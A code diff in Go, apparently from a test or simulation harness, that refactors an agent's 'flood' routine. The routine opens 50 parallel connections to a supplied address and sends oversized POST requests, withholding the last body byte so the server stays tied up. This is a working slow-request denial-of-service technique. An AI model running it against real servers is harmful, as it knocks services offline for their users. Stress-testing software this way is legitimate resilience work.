@@ -20,7 +20,10 @@ const floodPause = 5 * time.Second
 func (a *agent) startFlood(w http.ResponseWriter, r *http.Request) {
 	a.mu.Lock()
 	defer a.mu.Unlock()
-	switch target, address := r.PathValue("target"), r.FormValue("address"); {
+
+	target := r.PathValue("target")
+	address := r.FormValue("address")
+	switch {
 	case target == "proxy":
 		for range 50 {
 			go a.repeatUnfinishedRequest(target, address, "POST /a2a HTTP/1.1", 12<<20)
@@ -37,19 +40,27 @@ func (a *agent) startFlood(w http.ResponseWriter, r *http.Request) {
 }
 
 func (a *agent) repeatUnfinishedRequest(target, address, head string, size int) {
-	for ; ; time.Sleep(floodPause) {
-		conn, err := new(net.Dialer).DialContext(context.Background(), "tcp", address)
-		if err != nil {
-			continue
-		}
-		a.mu.Lock()
-		a.ledger.FloodRequests[target]++
-		a.mu.Unlock()
-		// The server may hang up at any time.
-		_, _ = fmt.Fprintf(conn, "%s\r\nHost: flood\r\nContent-Type: application/json\r\nContent-Length: %d\r\n\r\n",
-			head, size)
-		_, _ = conn.Write(filler[:size-1])
-		_, _ = io.Copy(io.Discard, conn)
-		_ = conn.Close()
+	for {
+		a.sendUnfinishedRequest(target, address, head, size)
+		time.Sleep(floodPause)
 	}
+}
+
+// sendUnfinishedRequest withholds the last byte of the body, and returns when the server hangs up.
+func (a *agent) sendUnfinishedRequest(target, address, head string, size int) {
+	conn, err := new(net.Dialer).DialContext(context.Background(), "tcp", address)
+	if err != nil {
+		return
+	}
+	defer func() { _ = conn.Close() }()
+
+	a.mu.Lock()
+	a.ledger.FloodRequests[target]++
+	a.mu.Unlock()
+
+	// The server may hang up at any time.
+	_, _ = fmt.Fprintf(conn, "%s\r\nHost: flood\r\nContent-Type: application/json\r\nContent-Length: %d\r\n\r\n",
+		head, size)
+	_, _ = conn.Write(filler[:size-1])
+	_, _ = io.Copy(io.Discard, conn)
 }
